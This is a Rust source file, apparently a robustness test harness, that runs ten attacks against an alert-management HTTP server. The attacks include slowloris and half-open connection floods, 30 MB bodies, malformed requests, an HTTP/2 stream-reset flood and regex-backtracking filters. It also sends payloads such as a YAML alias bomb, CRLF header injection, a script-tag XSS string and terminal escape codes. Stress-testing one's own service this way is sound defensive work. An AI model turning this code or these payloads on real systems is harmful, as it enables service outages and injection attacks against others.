//! The attacks: each goes on until it is dropped, whatever it is answered.

use std::time::Duration;

use bytes::Bytes;
use reqwest::{Client, Method};
use serde_json::{Value, json};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::TcpStream;
use tokio::task::JoinSet;

/// Who does it.
#[derive(Debug, Clone, Copy, PartialEq, Eq)]
pub(super) enum Attack {
    /// Connections that say nothing.
    Silent,
    /// Heads and bodies that come a byte at a time.
    Slow,
    /// Connections that send half a request and close their side.
    HalfOpen,
    /// Bodies of 30 MB.
    Huge,
    /// Clients that do not read their answers.
    Unread,
    /// Bytes that are no request, or no alerts.
    Malformed,
    /// Streams of HTTP/2 that are opened and reset.
    Http2,
    /// Filters with expensive expressions.
    Filters,
    /// Silences with expensive expressions, and long labels to compare them with.
    Silences,
    /// Texts of alerts that mean something to whatever they are put into.
    Texts,
}

impl Attack {
    pub(super) const ALL: [Self; 10] = [
        Self::Silent,
        Self::Slow,
        Self::HalfOpen,
        Self::Huge,
        Self::Unread,
        Self::Malformed,
        Self::Http2,
        Self::Filters,
        Self::Silences,
        Self::Texts,
    ];

    /// What `docs/attacks.md` calls it.
    pub(super) fn name(self) -> &'static str {
        match self {
            Self::Silent => "600 connections that say nothing",
            Self::Slow => "60 requests that come a byte a second, of 32 MB announced",
            Self::HalfOpen => "half requests, then a closed side",
            Self::Huge => "alerts with an annotation of 30 MB, 3 at a time",
            Self::Unread => "60 clients that do not read their answers",
            Self::Malformed => "bytes that are no request, JSON that is none",
            Self::Http2 => "HTTP/2 streams, opened and reset",
            Self::Filters => "filters with expensive expressions, 3 at a time",
            Self::Silences => "two expensive silences a second, labels of 60 kB",
            Self::Texts => "texts that mean something to YAML, JSON, HTML or a header",
        }
    }

    /// Attacks the server at `address`.
    pub(super) async fn run(self, address: String) {
        let mut hands = JoinSet::new();
        let hands_of = |count: usize| (0..count).map(|number| (number, address.clone()));
        match self {
            Self::Silent => {
                hands_of(600).for_each(|(_, to)| drop(hands.spawn(hold(to, Bytes::new(), false))))
            }
            Self::Slow => hands_of(60).for_each(|(number, to)| {
                let body = post(32 << 20);
                let begin = if number % 2 == 0 {
                    &b"GET /-/ready HTTP/1.1\r\nx: "[..]
                } else {
                    body.as_bytes()
                };
                hands.spawn(hold(to, Bytes::copy_from_slice(begin), true));
            }),
            Self::HalfOpen => hands_of(20).for_each(|(_, to)| drop(hands.spawn(half_open(to)))),
            Self::Huge => hands_of(3).for_each(|(number, to)| drop(hands.spawn(huge(to, number)))),
            Self::Unread => hands_of(60).for_each(|(_, to)| {
                let ask = b"GET /api/v2/alerts HTTP/1.1\r\nhost: x\r\n\r\n".repeat(50);
                hands.spawn(hold(to, ask.into(), false));
            }),
            Self::Malformed => hands_of(4).for_each(|(_, to)| drop(hands.spawn(malformed(to)))),
            Self::Http2 => hands_of(2).for_each(|(_, to)| drop(hands.spawn(resets(to)))),
            Self::Filters => hands_of(3).for_each(|(_, to)| drop(hands.spawn(filters(to)))),
            Self::Silences => drop(hands.spawn(silences(address))),
            Self::Texts => drop(hands.spawn(texts(address))),
        }
        while hands.join_next().await.is_some() {}
    }
}

fn post(length: usize) -> String {
    format!(
        "POST /api/v2/alerts HTTP/1.1\r\nhost: x\r\ncontent-type: application/json\r\ncontent-length: {length}\r\n\r\n"
    )
}

/// A moment, so that an attacker who is refused does not need a processor for himself.
async fn pause() {
    tokio::time::sleep(Duration::from_millis(fastrand::u64(10..50))).await;
}

/// A connection that sends this, then nothing or a blank a second. Another takes its place when it is closed, or after
/// a while.
async fn hold(address: String, begin: Bytes, drips: bool) {
    const SECOND: Duration = Duration::from_secs(1);
    loop {
        if let Ok(mut connection) = TcpStream::connect(&address).await
            && connection.write_all(&begin).await.is_ok()
        {
            for _ in 0..15 {
                // Looks without taking anything.
                let answer = tokio::time::timeout(SECOND, connection.peek(&mut [0])).await;
                let is_closed = matches!(answer, Ok(Ok(0) | Err(_)));
                if is_closed || drips && connection.write_all(b" ").await.is_err() {
                    break;
                }
                if answer.is_ok() {
                    tokio::time::sleep(SECOND).await;
                }
            }
        }
        tokio::time::sleep(SECOND).await;
    }
}

async fn half_open(address: String) {
    loop {
        if let Ok(mut connection) = TcpStream::connect(&address).await {
            let half = format!("{}[{{\"labels\":", post(1000));
            let _closed = connection.write_all(half.as_bytes()).await;
            let _closed = connection.shutdown().await;
            let mut answer = [0; 1024];
            while matches!(connection.read(&mut answer).await, Ok(1..)) {}
        }
        pause().await;
    }
}

async fn huge(address: String, number: usize) {
    // Made once: the attacker's own work must not keep the others from theirs.
    let dump = "x".repeat(30_000_000);
    for round in (0..20).cycle() {
        let begin = format!(
            r#"[{{"labels":{{"alertname":"Huge","n":"{number}-{round}"}},"annotations":{{"dump":""#
        );
        let end = r#""}}]"#;
        let head = post(begin.len() + dump.len() + end.len());
        if let Ok(mut connection) = TcpStream::connect(&address).await {
            for piece in [&head, &begin, &dump, end] {
                let _closed = connection.write_all(piece.as_bytes()).await;
            }
            let _closed = connection.read(&mut [0; 1024]).await;
        }
        pause().await;
    }
}

async fn malformed(address: String) {
    let bodies = [
        "[".repeat(1_000_000),
        "[{\"labels\":{\"a\":1e999999}}]".to_owned(),
        format!("[{{\"labels\":{{\"a\":\"{}\"}}}}]", "\\ud800".repeat(1000)),
        "{\"labels\":null}".to_owned(),
        "[{\"startsAt\":\"9999999-13-41T99:99:99Z\",\"labels\":{\"a\":\"b\"}}]".to_owned(),
    ];
    let heads = [
        "POST /api/v2/alerts HTTP/1.1\r\nhost: x\r\ncontent-length: -1\r\n\r\n",
        "POST /api/v2/alerts HTTP/1.1\r\nhost: x\r\ntransfer-encoding: chunked\r\n\r\nffffffffffffffff\r\n",
        "GET /api/v2/alerts?filter=%ff%00 HTTP/1.1\r\nhost: x\r\n\r\n",
        "\u{16}\u{3}\u{1}\u{2}\0\u{1}\0\u{1}\u{fc}\u{3}\u{3}",
    ];
    loop {
        let bytes: Vec<u8> = match fastrand::usize(0..3) {
            0 => (0..1000).map(|_| fastrand::u8(..)).collect(),
            1 => heads[fastrand::usize(..heads.len())].as_bytes().to_vec(),
            _ => {
                let body = &bodies[fastrand::usize(..bodies.len())];
                [post(body.len()).as_bytes(), body.as_bytes()].concat()
            }
        };
        if let Ok(mut connection) = TcpStream::connect(&address).await {
            let _closed = connection.write_all(&bytes).await;
            let mut answer = [0; 1024];
            let answer = connection.read(&mut answer);
            let _late = tokio::time::timeout(Duration::from_secs(1), answer).await;
        }
        pause().await;
    }
}

/// A frame of HTTP/2.
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = u32::try_from(payload.len()).expect("a short one").to_be_bytes();
    [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
}

async fn resets(address: String) {
    // `:method GET`, `:scheme http`, `:path /`, of HPACK's table.
    const HEAD: &[u8] = &[0x82, 0x86, 0x84];
    loop {
        let Ok(connection) = TcpStream::connect(&address).await else {
            pause().await;
            continue;
        };
        let (mut answers, mut requests) = connection.into_split();
        let reader =
            tokio::spawn(
                async move { while matches!(answers.read(&mut [0; 4096]).await, Ok(1..)) {} },
            );
        let preface = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(4, 0, 0, &[])].concat();
        let mut is_open = requests.write_all(&preface).await.is_ok();
        for batch in 0..10_000 {
            let streams = (batch * 100..batch * 100 + 100).map(|number| 2 * number + 1);
            let frames = streams
                .flat_map(|id| [frame(1, 5, id, HEAD), frame(3, 0, id, &[0, 0, 0, 8])].concat());
            let pings = (0..100).flat_map(|_| frame(6, 0, 0, &[0; 8]));
            is_open = is_open
                && requests.write_all(&frames.chain(pings).collect::<Vec<u8>>()).await.is_ok();
            if !is_open {
                break;
            }
            pause().await;
        }
        reader.abort();
        pause().await;
    }
}

/// Letters without a pattern, of which an expression can remember much.
fn letters(length: usize) -> String {
    (0..length).map(|_| fastrand::char('a'..='c')).collect()
}

fn client() -> Client {
    crate::harness::plain_client().timeout(Duration::from_secs(60)).build().expect("a client")
}

async fn send(client: &Client, url: &str, body: &Value) {
    // Whatever it says.
    drop(client.request(Method::POST, url).json(body).send().await);
}

async fn filters(address: String) {
    let client = client();
    let large = vec![("filter", r#"a=~"\\pL{450}""#); 300];
    loop {
        let count = fastrand::usize(10..990);
        let patient = format!(r#"v=~".*a[abc]{{{count}}}d.*""#);
        for query in [&large[..], &[("filter", patient.as_str())]] {
            let url =
                url::Url::parse_with_params(&format!("http://{address}/api/v2/alerts"), query);
            drop(client.get(url.expect("a URL")).send().await);
        }
        pause().await;
    }
}

async fn silences(address: String) {
    let client = client();
    for round in 0.. {
        let long = json!([{ "labels": { "alertname": "Long", "n": (round % 10).to_string(), "v": letters(60_000) } }]);
        send(&client, &format!("http://{address}/api/v2/alerts"), &long).await;
        let pattern = format!(".*a[abc]{{{}}}d.*", fastrand::usize(10..990));
        let now = jiff::Timestamp::now();
        let silence = json!({
            "matchers": [{ "name": "v", "value": pattern, "isRegex": true }],
            "startsAt": now.to_string(), "endsAt": (now + Duration::from_secs(60)).to_string(),
            "createdBy": "x", "comment": "x",
        });
        send(&client, &format!("http://{address}/api/v2/silences"), &silence).await;
        tokio::time::sleep(Duration::from_millis(500)).await;
    }
}

/// Eleven kilobytes that stand for five gigabytes in YAML.
pub(crate) fn bomb() -> String {
    let list = |alias: &str| [alias].repeat(1_000).join(", ");
    format!("[&a \"{}\", &b [{}], &c [{}]]", "x".repeat(5_000), list("*a"), list("*b"))
}

async fn texts(address: String) {
    let client = client();
    let texts = [
        bomb(),
        "\r\nX-Injected: yes\r\n\r\n.\r\nQUIT\r\n".to_owned(),
        "\"}],\"text\":\"<script>alert(1)</script>".to_owned(),
        "{{ template \"x\" . }}{{ range . }}".repeat(500),
        "\u{1b}[2J\u{202e}\u{0}\u{9b}2J".to_owned(),
        "🦀".repeat(15_000),
    ];
    for round in 0.. {
        let alerts: Vec<Value> = (0..)
            .zip(&texts)
            .map(|(number, text)| {
                // Two hundred names, of which each fires and is resolved in turn.
                let labels = json!({ "alertname": format!("Text{number}"), "n": (round / 2 % 30).to_string() });
                let ends = if round % 2 == 0 { "2100-01-01T00:00:00Z" } else { "2020-01-01T00:00:00Z" };
                let annotations = json!({ "summary": text, "description": text });
                json!({ "labels": labels, "annotations": annotations, "startsAt": "2019-01-01T00:00:00Z", "endsAt": ends })
            })
            .collect();
        send(&client, &format!("http://{address}/api/v2/alerts"), &Value::Array(alerts)).await;
        pause().await;
    }
}
